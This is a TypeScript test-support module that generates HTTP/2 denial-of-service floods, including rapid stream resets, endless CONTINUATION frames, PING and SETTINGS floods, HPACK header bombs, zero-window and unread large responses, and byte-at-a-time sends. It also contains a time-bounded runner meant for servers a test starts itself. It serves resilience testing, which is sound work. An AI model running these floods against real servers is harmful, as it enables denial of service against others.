/**
 * What hostile clients send, each class of section "denial of service" of RFC 9113 and its
 * successors. For servers that a test or a bench started itself: bounded, and over by itself.
 */
import { setTimeout as delay, setImmediate as turn } from "node:timers/promises";
import {
  callBlock,
  callFrames,
  END_HEADERS,
  END_STREAM,
  frame,
  Http2Peer,
  literal,
  Type,
  u32,
} from "../../../support/wire/http2-peer.ts";

export interface Flood {
  readonly name: string;
  /** What it announces of itself. */
  readonly settings?: Readonly<Record<number, number>>;
  /** Whether it reads what comes back, and answers PINGs and SETTINGS. */
  readonly reads: boolean;
  /** Frames are cut into several parts: no answer may come in between. */
  readonly isCut?: boolean;
  /** What one connection sends, part by part, for as long as it is let. */
  readonly parts: () => Generator<Uint8Array, void, void>;
  /** Between two parts, ms. @defaultValue 0, as fast as they are taken */
  readonly everyMs?: number;
  readonly connections?: number;
}

export interface Flooded {
  readonly bytes: number;
  /** Connections that the server ended, and why. */
  readonly ended: number;
  readonly reasons: ReadonlySet<string>;
}

const PART_OCTETS = 64 * 1024;
/** A connection that the server ends is followed by another; so many in all. */
const CONNECTIONS_MAX = 200;
const STREAM_MAX = 2 ** 31 - 1;

/** Calls `make` for one stream id after the other, as many as a part holds. */
function* eachStream(make: (stream: number) => Uint8Array): Generator<Uint8Array, void, void> {
  for (let stream = 1; stream < STREAM_MAX; ) {
    const frames: Uint8Array[] = [];
    for (let octets = 0; octets < PART_OCTETS; stream += 2) {
      const made = make(stream);
      frames.push(made);
      octets += made.length;
    }
    yield Buffer.concat(frames);
  }
}

/** The same frame again and again, behind `first`. */
function* repeated(
  each: Uint8Array,
  first: Uint8Array = new Uint8Array(),
): Generator<Uint8Array, void, void> {
  if (first.length > 0) yield first;
  const part = Buffer.concat(
    Array.from({ length: Math.ceil(PART_OCTETS / each.length) }, () => each),
  );
  for (;;) yield part;
}

const reset = (stream: number): Buffer => frame(Type.RST_STREAM, 0, stream, u32(8));
const openCall = (stream: number, ...more: readonly Uint8Array[]): Buffer =>
  frame(Type.HEADERS, END_HEADERS, stream, callBlock("GetTs", ...more));

/** The largest answers that there are, if `manySequences` has made them so. */
const LIST = { page_size: 1_000 };
const WINDOW = 4;
const WIDE = frame(Type.WINDOW_UPDATE, 0, 0, u32(2 ** 31 - 1 - 65_535));

/** An entry of 4,000 octets in the table, and then a block that names it 16,000 times. */
function* headerBombs(): Generator<Uint8Array, void, void> {
  const name = "k".repeat(20);
  const value = "v".repeat(3_900);
  const insert = Buffer.concat([Buffer.of(0x40), literal(name, value).subarray(1)]);
  yield frame(Type.HEADERS, END_HEADERS | END_STREAM, 1, callBlock("GetTs", insert));
  const bomb = callBlock("GetTs", Buffer.alloc(16_000, 0x80 | 62));
  for (let stream = 3; stream < STREAM_MAX; stream += 2) {
    yield frame(Type.HEADERS, END_HEADERS | END_STREAM, stream, bomb);
  }
}

export const FLOODS: readonly Flood[] = [
  {
    name: "calls that are reset immediately",
    reads: true,
    parts: () =>
      eachStream((stream) =>
        Buffer.concat([callFrames(stream, "GetSeq", { key: "flood", count: 1 }), reset(stream)]),
      ),
  },
  {
    name: "calls that the server must reset",
    reads: true,
    parts: () =>
      eachStream((stream) =>
        Buffer.concat([
          callFrames(stream, "GetSeq", { key: "flood", count: 1 }),
          frame(Type.WINDOW_UPDATE, 0, stream, u32(2 ** 31 - 1)),
        ]),
      ),
  },
  {
    name: "calls that are malformed",
    reads: true,
    parts: () => eachStream((stream) => openCall(stream, literal("connection", "k"))),
  },
  {
    name: "headers that never end",
    reads: true,
    parts: () =>
      repeated(frame(Type.CONTINUATION, 0, 1), frame(Type.HEADERS, 0, 1, callBlock("GetTs"))),
  },
  {
    name: "PINGs whose answers are read",
    reads: true,
    parts: () => repeated(frame(Type.PING, 0, 0, new Uint8Array(8))),
  },
  {
    name: "PINGs whose answers are not read",
    reads: false,
    parts: () => repeated(frame(Type.PING, 0, 0, new Uint8Array(8))),
  },
  {
    name: "SETTINGS whose answers are read",
    reads: true,
    parts: () => repeated(frame(Type.SETTINGS)),
  },
  {
    name: "SETTINGS that change the window of thousands of answers",
    reads: true,
    settings: { [WINDOW]: 0 },
    parts: function* () {
      for (let stream = 1; stream < 4_000; stream += 2) {
        yield callFrames(stream, "GetTs", { count: 1 });
      }
      yield* repeated(
        Buffer.concat(
          [1, 0].map((window) =>
            frame(Type.SETTINGS, 0, 0, Buffer.concat([Buffer.of(0, WINDOW), u32(window)])),
          ),
        ),
      );
    },
  },
  {
    name: "data without octets",
    reads: true,
    parts: () => repeated(frame(Type.DATA, 0, 1), openCall(1)),
  },
  {
    name: "PRIORITY",
    reads: true,
    parts: () => repeated(frame(Type.PRIORITY, 0, 1, new Uint8Array(5))),
  },
  {
    name: "frames of an unknown type",
    reads: true,
    parts: () => repeated(frame(0xbe, 0, 0)),
  },
  { name: "headers that are small and decode to much", reads: true, parts: headerBombs },
  {
    name: "large answers without a window for them",
    reads: true,
    settings: { [WINDOW]: 0 },
    parts: () => eachStream((stream) => callFrames(stream, "ListSeqs", LIST)),
  },
  {
    name: "large answers that are not read",
    reads: false,
    settings: { [WINDOW]: 2 ** 31 - 1 },
    parts: function* () {
      yield WIDE;
      yield* eachStream((stream) => callFrames(stream, "ListSeqs", LIST));
    },
  },
  {
    name: "large answers taken by the octet",
    reads: true,
    settings: { [WINDOW]: 0 },
    parts: function* () {
      const streams = Array.from({ length: 50 }, (_, index) => 1 + 2 * index);
      yield Buffer.concat(streams.map((stream) => callFrames(stream, "ListSeqs", LIST)));
      yield* repeated(
        Buffer.concat(streams.map((stream) => frame(Type.WINDOW_UPDATE, 0, stream, u32(1)))),
      );
    },
  },
  {
    name: "octets one at a time",
    reads: true,
    isCut: true,
    connections: 100,
    everyMs: 1,
    parts: function* () {
      for (let stream = 1; stream < STREAM_MAX; stream += 2) {
        for (const octet of callFrames(stream, "GetTs", { count: 1 })) yield Buffer.of(octet);
      }
    },
  },
];

/** Until the peer takes more, or is gone. */
function drained({ socket }: Http2Peer): Promise<void> {
  return new Promise((resolve) => {
    const done = (): void => {
      socket.off("drain", done).off("close", done);
      resolve();
    };
    socket.on("drain", done).on("close", done);
  });
}

/** Floods `address` for `seconds`, on one connection or as many as the flood says. */
export async function flood(
  address: string,
  { parts, reads, isCut = false, settings, everyMs = 0, connections = 1 }: Flood,
  seconds: number,
): Promise<Flooded> {
  const endsAt = performance.now() + 1_000 * seconds;
  const left = (): number => Math.max(0, endsAt - performance.now());
  const reasons = new Set<string>();
  let bytes = 0;
  let ended = 0;
  let opened = 0;
  const attack = async (): Promise<void> => {
    opened += 1;
    const peer = await Http2Peer.open(address, settings);
    peer.isPolite = !isCut;
    if (!reads) peer.socket.pause();
    const timer = setTimeout(() => peer.destroy(), left());
    for (const part of parts()) {
      if (peer.isOver) break;
      bytes += part.length;
      if (!peer.write(part)) await drained(peer);
      else if (everyMs > 0) await delay(everyMs);
      else await turn();
    }
    clearTimeout(timer);
    if (left() > 0) ended += 1;
    if (peer.goaway !== undefined) reasons.add(peer.goaway.reason);
    peer.destroy();
  };
  await Promise.all(
    Array.from({ length: connections }, async () => {
      while (left() > 0 && opened < CONNECTIONS_MAX) await attack();
    }),
  );
  return { bytes, ended, reasons };
}
